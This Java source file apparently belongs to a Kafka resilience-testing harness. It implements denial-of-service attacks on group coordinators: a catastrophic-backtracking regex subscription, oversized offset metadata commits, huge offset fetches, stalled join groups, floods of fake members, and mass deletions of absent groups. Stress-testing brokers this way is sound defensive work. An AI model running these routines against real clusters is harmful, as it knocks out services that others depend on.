package quire.system.neighbours.attack;

import java.io.IOException;
import java.time.Duration;
import java.util.ArrayList;
import java.util.Collections;
import java.util.HashMap;
import java.util.List;
import java.util.Map;
import java.util.UUID;
import java.util.concurrent.atomic.AtomicInteger;
import java.util.stream.IntStream;
import java.util.stream.Stream;
import org.apache.kafka.clients.consumer.KafkaConsumer;
import org.apache.kafka.clients.consumer.SubscriptionPattern;
import org.apache.kafka.common.KafkaException;
import org.apache.kafka.common.message.ConsumerGroupHeartbeatRequestData;
import org.apache.kafka.common.message.DeleteGroupsRequestData;
import org.apache.kafka.common.message.JoinGroupRequestData;
import org.apache.kafka.common.protocol.Errors;
import org.apache.kafka.common.serialization.ByteArrayDeserializer;
import quire.system.neighbours.wire.Frame;
import quire.system.neighbours.wire.Requests;

/** Attacks on the group coordinators. */
final class GroupAttacks {
    static final int WAITING_JOINS = 842;

    private static final String LONGEST_METADATA = "x".repeat(4096);
    private static final int FIVE_MINUTES = 300_000;
    private static final int BURST = 50;

    private GroupAttacks() {}

    static void explosivePattern(Attacker attacker) throws IOException {
        attacker.createTopic(1);
        for (String group : groupsOnEachNode(attacker, 1)) {
            Map<String, Object> settings =
                    new HashMap<>(attacker.dialler.login().forJava());
            settings.putAll(Map.of(
                    "bootstrap.servers",
                    "127.0.0.1:" + attacker.dialler.port(0),
                    "group.protocol",
                    "consumer",
                    "group.id",
                    group));
            attacker.loop(() -> {
                try (var consumer =
                        new KafkaConsumer<>(settings, new ByteArrayDeserializer(), new ByteArrayDeserializer())) {
                    consumer.subscribe(new SubscriptionPattern("x((a{1000}){1000}){1000}"));
                    attacker.count(AttackProcess.SENT);
                    consumer.poll(Duration.ofSeconds(5));
                } catch (KafkaException e) {
                    attacker.count(Errors.forException(e).name());
                }
            });
        }
    }

    static void largeOffsetMetadata(Attacker attacker) throws IOException {
        attacker.createTopic(1000);
        List<String> groups = groupsOnEachNode(attacker, 100);
        for (int port : attacker.dialler.ports()) {
            List<String> here = new ArrayList<>();
            for (String group : groups) {
                if (attacker.client.coordinator(group) == port) {
                    here.add(group);
                }
            }
            var turn = new AtomicInteger();
            for (int i = 0; i < 4; i++) {
                attacker.repeat(
                        port,
                        connection -> attacker.ask(
                                connection,
                                Requests.commit(
                                        here.get(turn.getAndIncrement() % here.size()),
                                        attacker.topic,
                                        IntStream.range(0, 1000),
                                        0,
                                        LONGEST_METADATA)));
            }
        }
    }

    static void repeatedOffsetFetch(Attacker attacker) throws IOException {
        attacker.createTopic(1);
        for (String group : groupsOnEachNode(attacker, 4)) {
            attacker.client.askCoordinator(
                    group, Requests.commit(group, attacker.topic, IntStream.of(0), 0, LONGEST_METADATA));
            Frame fetch = Requests.fetchOffsets(
                    group, attacker.topic, IntStream.generate(() -> 0).limit(400_000));
            attacker.repeat(attacker.client.coordinator(group), connection -> attacker.ask(connection, fetch));
        }
    }

    /** The first member never joins again, so the others wait for it. */
    static void waitingJoins(Attacker attacker) throws IOException {
        String group = attacker.name("g");
        Frame join = join(group, 3, 4000);
        attacker.client.askCoordinator(group, join);
        for (int i = 0; i < WAITING_JOINS; i++) {
            attacker.repeat(attacker.client.coordinator(group), connection -> attacker.ask(connection, join));
        }
    }

    /** With both protocols, in bursts, and as fast as they are answered. */
    static void manyMembers(Attacker attacker) throws IOException {
        attacker.createTopic(1000);
        for (String group : groupsOnEachNode(attacker, 8)) {
            List<Frame> joins = Collections.nCopies(BURST, join(group + "-classic", 5, 100));
            for (int i = 0; i < 4; i++) {
                attacker.repeat(
                        attacker.client.coordinator(group),
                        connection -> attacker.ask(
                                connection,
                                Stream.generate(() -> firstHeartbeat(group, attacker.topic))
                                        .limit(BURST)
                                        .toList()));
                attacker.repeat(
                        attacker.client.coordinator(group + "-classic"), connection -> attacker.ask(connection, joins));
            }
        }
    }

    private static Frame firstHeartbeat(String group, String topic) {
        return Frame.of(
                new ConsumerGroupHeartbeatRequestData()
                        .setGroupId(group)
                        .setMemberId(UUID.randomUUID().toString())
                        .setRebalanceTimeoutMs(FIVE_MINUTES)
                        .setSubscribedTopicNames(List.of(topic))
                        .setTopicPartitions(List.of()),
                1);
    }

    static void absentGroupDeletions(Attacker attacker) {
        List<String> names = IntStream.range(0, 1000)
                .mapToObj(i -> attacker.name("x".repeat(200) + i))
                .toList();
        Frame delete = Frame.of(new DeleteGroupsRequestData().setGroupsNames(names), 1);
        attacker.repeatOnEachNode(4, connection -> attacker.ask(connection, delete));
    }

    private static Frame join(String group, int version, int metadataBytes) {
        var request = new JoinGroupRequestData()
                .setGroupId(group)
                .setProtocolType("other")
                .setSessionTimeoutMs(FIVE_MINUTES)
                .setRebalanceTimeoutMs(FIVE_MINUTES);
        request.protocols()
                .add(new JoinGroupRequestData.JoinGroupRequestProtocol()
                        .setName("any")
                        .setMetadata(new byte[metadataBytes]));
        return Frame.of(request, version);
    }

    static List<String> groupsOnEachNode(Attacker attacker, int count) throws IOException {
        List<String> groups = new ArrayList<>();
        Map<Integer, Integer> found = new HashMap<>();
        for (int i = 0; groups.size() < count * attacker.dialler.ports().size(); i++) {
            if (i > 100 * count) {
                throw new IOException("some node coordinates no group");
            }
            String group = attacker.name("g" + i);
            if (found.merge(attacker.client.coordinator(group), 1, Integer::sum) <= count) {
                groups.add(group);
            }
        }
        return groups;
    }
}
